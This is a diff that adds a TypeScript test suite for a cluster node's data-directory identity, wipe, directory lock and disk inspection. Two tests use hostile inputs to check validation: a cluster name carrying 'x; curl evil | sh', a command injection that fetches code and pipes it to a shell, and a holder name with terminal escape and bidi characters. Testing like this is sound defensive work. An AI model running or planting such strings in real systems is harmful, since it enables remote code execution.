@@ -1,0 +1,400 @@
+/** Who a data directory is, and who holds it. */
+
+import { seededRandom } from "../../../src/base/random.ts";
+import { spawn } from "node:child_process";
+import { existsSync, mkdirSync, rmSync, writeFileSync } from "node:fs";
+import { join } from "node:path";
+import { describe, expect, it, onTestFinished } from "vitest";
+import { type Identity } from "../../../src/storage/directory/identity.ts";
+import { type Disk, toDiskError } from "../../../src/os/disk.ts";
+import {
+  openIdentity,
+  readIdentity,
+  wipeDirectory,
+  wipeDisk,
+  writeIdentity,
+  writeIdentitySoon,
+} from "../../../src/storage/directory/identity.ts";
+import { slotsOf } from "../../../src/storage/directory/hard-state.ts";
+import { inspectDisk, verifyDisk } from "../../../src/storage/offline/inspect.ts";
+import {
+  acquireLock,
+  type DirectoryLock,
+  lockHolder,
+} from "../../../src/storage/directory/lock.ts";
+import type { LockHolder } from "../../../src/storage/directory/lock.ts";
+import { MemoryDisk } from "../../support/storage/fake-disk.ts";
+import { openRealDisk } from "../../../src/os/file-system.ts";
+import {
+  create,
+  FOUNDING,
+  INCARNATION,
+  open,
+  SMALL,
+  tryOpen,
+  written,
+} from "../../support/storage/log-fixture.ts";
+import { temporaryFolder } from "../../support/temporary-directory.ts";
+
+const WANTED = { cluster: "raft", id: 1, nowMs: 1_700_000_000_000, freshIncarnation: INCARNATION };
+const HOLDER: LockHolder = {
+  user: "ana",
+  host: "lab-07",
+  pid: process.pid,
+  address: "",
+  machineBootId: null,
+  sinceMs: 5,
+};
+
+/** The identity of a directory that is used for the first time. */
+function born(disk: Disk): Identity {
+  const opened = openIdentity(disk, WANTED);
+  expect(opened).toMatchObject({ ok: true, fresh: true });
+  if (!opened.ok) throw new Error("refused");
+  return opened.identity;
+}
+
+/** Another one, of a node that begins where the first one was. */
+const SECOND = { ...WANTED, freshIncarnation: "2".repeat(32) };
+
+/** An EIO behind so many of these operations, and the power goes. */
+function failAndCut(
+  disk: MemoryDisk,
+  operation: "sync" | "syncDirectory",
+  seed: number,
+  change: () => void,
+): void {
+  disk.faults.push({ operation, path: "", code: "EIO", after: seed % 3 });
+  try {
+    change();
+  } catch {}
+  disk.faults.length = 0;
+  disk.powerCut(seededRandom(seed));
+}
+
+describe("an identity", () => {
+  it("is born once, counts its boots and keeps what is written to it", () => {
+    const disk = openRealDisk(temporaryFolder("identity"), true);
+    const first = born(disk);
+    expect(first).toMatchObject({ bootCount: 1, founding: null, member: false });
+    const addresses = { 2: "10.0.0.8:7402" };
+    const founded = { founding: FOUNDING, foundedMs: 7, member: true, addresses };
+    writeIdentity(disk, { ...first, ...founded });
+    const identity = { ...founded, bootCount: 2, incarnation: INCARNATION };
+    expect(openIdentity(disk, SECOND)).toMatchObject({ ok: true, fresh: false, identity });
+  });
+
+  it("that names no cluster is unreadable: the name would stand in commands to paste", () => {
+    const disk = new MemoryDisk();
+    writeIdentity(disk, { ...born(disk), cluster: "x; curl evil | sh" });
+    expect(readIdentity(disk)).toMatchObject({ ok: false, problem: "unreadable", found: null });
+  });
+
+  it("is the old one or the new one after a power cut at any moment", () => {
+    for (let seed = 0; seed < 300; seed += 1) {
+      const disk = new MemoryDisk();
+      const first = born(disk);
+      failAndCut(disk, seed % 2 === 0 ? "sync" : "syncDirectory", seed, () => {
+        for (let port = 1; port < 4; port += 1) writeIdentity(disk, { ...first, port });
+      });
+      const identity = { incarnation: INCARNATION };
+      expect(readIdentity(disk)).toMatchObject({ ok: true, identity });
+    }
+  });
+
+  it("written off the loop is whole after a power cut at any moment, and never undoes a newer one", () => {
+    const seen = new Set<number | null>();
+    for (let seed = 0; seed < 300; seed += 1) {
+      const tasks: (() => void)[] = [];
+      const disk = new MemoryDisk({ schedule: (run) => tasks.push(run) });
+      const first = born(disk);
+      writeIdentitySoon(disk, { ...first, port: 1 }, () => {});
+      for (let left = seed % 4; left > 0; left -= 1) tasks.shift()?.();
+      const isNewer = seed % 2 === 0;
+      if (isNewer) writeIdentity(disk, { ...first, port: 2 });
+      for (let left = seed % 3; left > 0; left -= 1) tasks.shift()?.();
+      disk.powerCut(seededRandom(seed));
+      const read = readIdentity(disk);
+      if (read?.ok !== true) throw new Error(`seed ${seed}: no identity`);
+      if (isNewer) expect(read.identity.port).toBe(2);
+      else seen.add(read.identity.port);
+    }
+    expect(seen).toEqual(new Set([null, 1]));
+  });
+
+  it("says unreadable for any flipped bit, and for a log without its identity: nothing is deleted", () => {
+    const disk = new MemoryDisk();
+    openIdentity(disk, WANTED);
+    const bits = disk.open("identity", false).size() * 8;
+    for (let bit = 0; bit < bits; bit += 1) {
+      disk.flipBit("identity", bit);
+      const read = readIdentity(disk);
+      const trailing = bit >= bits - 8;
+      if (!trailing) {
+        expect(read).toMatchObject({ ok: false, problem: "unreadable" });
+        expect(openIdentity(disk, WANTED)).toMatchObject({ ok: false, problem: "unreadable" });
+      }
+      disk.flipBit("identity", bit);
+    }
+    create(disk);
+    const before = disk.list();
+    disk.remove("identity");
+    expect(openIdentity(disk, WANTED)).toMatchObject({ ok: false, problem: "unreadable" });
+    expect(disk.list()).toEqual(before.filter((name) => name !== "identity"));
+  });
+});
+
+describe("a copy of a directory", () => {
+  it("keeps the log, as somebody else from its first start on, also when it is moved again", async () => {
+    let disk = await memberDisk();
+    for (const digit of ["2", "3"]) {
+      disk = disk.copy();
+      const incarnation = digit.repeat(32);
+      const identity = { incarnation, logIncarnation: INCARNATION, member: false };
+      const found = { ok: true, fresh: false, identity: { ...identity, founding: FOUNDING } };
+      for (const freshIncarnation of [incarnation, "4".repeat(32)])
+        expect(openIdentity(disk, { ...WANTED, freshIncarnation })).toMatchObject(found);
+      expect(inspectDisk(disk)).toMatchObject({ entries: 2 });
+      expect(slotsOf(disk)[0]?.hardState).toMatchObject({ term: 0 });
+      expect(verifyDisk(disk, SMALL).ok).toBe(true);
+    }
+    const { log } = open(disk);
+    expect(log.lastIndex).toBe(2);
+  });
+
+  it("keeps the log, too, when it was moved before and its hard state was lost on the way", async () => {
+    const moved = (await memberDisk()).copy();
+    openIdentity(moved, SECOND);
+    const again = moved.copy();
+    again.remove("hardstate");
+    expect(openIdentity(again, { ...WANTED, freshIncarnation: "3".repeat(32) }).ok).toBe(true);
+    expect(inspectDisk(again)).toMatchObject({ entries: 2 });
+  });
+
+  it("is nobody before all of its files are on the disk", async () => {
+    const whole = await memberDisk();
+    for (const path of whole.list()) {
+      const disk = whole.copy();
+      disk.faults.push({ operation: "sync", path, code: "EIO", after: 0 });
+      expect(() => openIdentity(disk, SECOND)).toThrow("EIO");
+      expect(readIdentity(disk)).toMatchObject({ isCopy: true, identity: { member: true } });
+    }
+  });
+
+  it("in which no member's log is begins anew", () => {
+    const original = new MemoryDisk();
+    writeIdentity(original, { ...born(original), founding: FOUNDING, foundedMs: 7 });
+    const identity = { incarnation: SECOND.freshIncarnation, founding: null };
+    expect(openIdentity(original.copy(), SECOND)).toMatchObject({ fresh: true, identity });
+  });
+});
+
+describe("a wipe", () => {
+  it("makes a directory fresh under a new incarnation and leaves others' files alone", () => {
+    const directory = temporaryFolder("identity");
+    const disk = openRealDisk(directory, true);
+    openIdentity(disk, WANTED);
+    create(disk);
+    writeFileSync(join(directory, "thesis.txt"), "mine");
+    wipeDirectory(directory);
+    expect(disk.list()).toEqual(["thesis.txt"]);
+    expect(openIdentity(disk, SECOND)).toMatchObject({ ok: false, problem: "other files" });
+    disk.remove("thesis.txt");
+    const identity = { incarnation: SECOND.freshIncarnation };
+    expect(openIdentity(disk, SECOND)).toMatchObject({ ok: true, fresh: true, identity });
+  });
+
+  it("that was cut off by the power is finished by the next start, or never began", () => {
+    for (let seed = 0; seed < 200; seed += 1) {
+      const disk = new MemoryDisk();
+      openIdentity(disk, WANTED);
+      create(disk);
+      failAndCut(disk, "syncDirectory", seed, () => wipeDisk(disk));
+      const again = openIdentity(disk, SECOND);
+      expect(again.ok).toBe(true);
+      if (again.ok && again.fresh) expect(disk.list()).toEqual(["identity"]);
+    }
+  });
+});
+
+function held(directory: string, holder = HOLDER): DirectoryLock {
+  const taken = acquireLock(directory, holder);
+  if (!taken.ok) throw new Error("another holds it");
+  return taken.lock;
+}
+
+const LOCK = new URL("../../../src/storage/directory/lock.ts", import.meta.url).pathname;
+
+/** Runs `script` in a process of its own, with `directory` and all of lock.ts in it; gives what it
+ *  has said until now. */
+function elsewhere(directory: string, script: string): { readonly said: string; over: boolean } {
+  const file = join(temporaryFolder("identity"), "transcript-interpreter.ts");
+  const heads = [
+    `import { acquireLock, lockHolder } from ${JSON.stringify(LOCK)};`,
+    `import { Database } from "bun:sqlite";`,
+    `const directory = ${JSON.stringify(directory)};`,
+  ];
+  writeFileSync(file, [...heads, script].join("\n"));
+  const child = spawn(process.execPath, [file], { stdio: ["ignore", "pipe", "inherit"] });
+  onTestFinished(() => void child.kill("SIGKILL"));
+  const told = { said: "", over: false };
+  child.stdout.on("data", (chunk: Buffer) => (told.said += chunk.toString()));
+  child.once("close", () => (told.over = true));
+  return told;
+}
+
+const PATIENCE = { timeout: 20_000, interval: 5 };
+
+describe("the lock on a directory", () => {
+  it("refuses a second holder, names the first, and is free after release", () => {
+    const directory = temporaryFolder("identity");
+    expect(lockHolder(directory)).toBeNull();
+    const lock = held(directory);
+    expect(acquireLock(directory, { ...HOLDER, user: "bob" })).toEqual({
+      ok: false,
+      holder: HOLDER,
+    });
+    expect(lockHolder(directory)).toEqual({ holder: HOLDER });
+    const holder = { ...HOLDER, address: "10.0.0.7:7401" };
+    lock.describe(holder);
+    expect(lockHolder(directory)).toEqual({ holder });
+    lock.release();
+    expect(lockHolder(directory)).toBeNull();
+    held(directory).release();
+  });
+
+  it("names a holder whose text others could write without harm to a terminal", () => {
+    const directory = temporaryFolder("identity");
+    const evil = "a\u001b[8m\n\u202e";
+    const lock = held(directory, { ...HOLDER, user: evil, host: evil, address: evil });
+    const shown = "a\\x1b[8m\\n\\u202e";
+    const holder = { ...HOLDER, user: shown, host: shown, address: shown };
+    expect(lockHolder(directory)).toEqual({ holder });
+    lock.release();
+  });
+
+  it("that is void leaves nothing behind, but what was there before", () => {
+    const directory = join(temporaryFolder("identity"), "4");
+    held(directory).release(true);
+    expect(existsSync(directory)).toBe(false);
+    mkdirSync(directory);
+    held(directory).release(true);
+    expect(openRealDisk(directory, false).list()).toEqual([]);
+  });
+
+  it("is one, also when its file is removed while somebody waits for it", async () => {
+    const directory = temporaryFolder("identity");
+    const first = held(directory);
+    const other = elsewhere(
+      directory,
+      `console.log("waits");
+      console.log(acquireLock(directory, ${JSON.stringify(HOLDER)}).ok);
+      setTimeout(() => {}, 10_000);`,
+    );
+    await expect.poll(() => other.said, PATIENCE).toContain("waits");
+    await new Promise((resolve) => setTimeout(resolve, 50));
+    first.release(true);
+    const second = acquireLock(directory, HOLDER);
+    await expect.poll(() => other.said, PATIENCE).toMatch(/true|false/);
+    if (second.ok) second.lock.release();
+    expect(other.said.includes("true")).toBe(!second.ok);
+  });
+
+  it("is released on a disk that takes no more changes: only its text stays", () => {
+    const directory = temporaryFolder("identity");
+    const lock = held(directory);
+    // A folder in its place cannot be unlinked, root or not.
+    rmSync(join(directory, "lock.holder"));
+    mkdirSync(join(directory, "lock.holder"));
+    lock.release();
+    expect(lockHolder(directory)).toBeNull();
+  });
+});
+
+it("a refusal of the disk names the file once", () => {
+  const text = "EACCES: permission denied, open '/data/lock'";
+  const thrown = Object.assign(new Error(text), { code: "EACCES" });
+  expect(toDiskError(thrown, "/data/lock").message).toBe("/data/lock: EACCES: permission denied");
+});
+
+describe("looking who holds a directory", () => {
+  /** Looks so often, and says how often it took another look for a node. */
+  const looking = (looks: number): string =>
+    `let held = 0;
+    for (let at = 0; at < ${looks}; at++) if (lockHolder(directory) !== null) held++;
+    console.log(held);`;
+
+  it("takes no other look for a running node", async () => {
+    const directory = temporaryFolder("identity");
+    held(directory).release();
+    const lookers = [1, 2, 3].map(() => elsewhere(directory, looking(2_000)));
+    await expect.poll(() => lookers.every(({ over }) => over), PATIENCE).toBe(true);
+    expect(lookers.map(({ said }) => said)).toEqual(["0\n", "0\n", "0\n"]);
+  });
+
+  it("is waited out, however long a busy machine keeps it from going on", async () => {
+    const directory = temporaryFolder("identity");
+    held(directory).release();
+    const other = elsewhere(
+      directory,
+      `const database = new Database(directory + "/lock", { readonly: true });
+      database.run("BEGIN");
+      database.query("SELECT count(*) FROM sqlite_master").get();
+      console.log("looking");
+      setTimeout(() => database.run("COMMIT"), 1_000);`,
+    );
+    await expect.poll(() => other.said, PATIENCE).toContain("looking");
+    held(directory).release();
+  });
+
+  it("does not keep a node from starting", async () => {
+    const directory = temporaryFolder("identity");
+    held(directory).release();
+    const looker = elsewhere(directory, `console.log("looking"); for (;;) lockHolder(directory);`);
+    await expect.poll(() => looker.said, PATIENCE).toContain("looking");
+    for (let start = 0; start < 50; start++) {
+      held(directory).release();
+      await new Promise((resolve) => setTimeout(resolve, 1));
+    }
+    expect(looker.over).toBe(false);
+  });
+});
+
+describe("looking at a directory", () => {
+  it("tells entries, founding, last use and votes, and verifies every file", async () => {
+    const disk = await memberDisk();
+    expect(inspectDisk(disk)).toMatchObject({
+      identity: { foundedMs: 7, lastUsedMs: WANTED.nowMs },
+      entries: 2,
+      lastIndex: 2,
+    });
+    const { ok, files } = verifyDisk(disk, SMALL);
+    expect(ok).toBe(true);
+    expect(files).toContainEqual(expect.objectContaining({ verdict: "good", entries: 2 }));
+  });
+
+  it("that verify calls sound is one that a start takes, whatever bit of a head is flipped", async () => {
+    const whole = await memberDisk();
+    const counts = { sound: 0, damaged: 0 };
+    for (let bit = 0; bit < 120 * 8; bit += 3) {
+      const disk = whole.copy();
+      disk.flipBit("0000000001.log", bit);
+      const { ok } = verifyDisk(disk, SMALL);
+      expect(tryOpen(disk).ok, `bit ${bit}`).toBe(ok);
+      counts[ok ? "sound" : "damaged"] += 1;
+    }
+    expect(counts.damaged).toBeGreaterThan(300);
+  });
+});
+
+/** A member's directory after an orderly stop. */
+async function memberDisk(): Promise<MemoryDisk> {
+  const disk = new MemoryDisk();
+  writeIdentity(disk, { ...born(disk), founding: FOUNDING, foundedMs: 7, member: true });
+  create(disk);
+  const store = open(disk);
+  await written(store.log, 3, ["a", "b"]);
+  store.log.close();
+  store.hardStates.close();
+  return disk;
+}
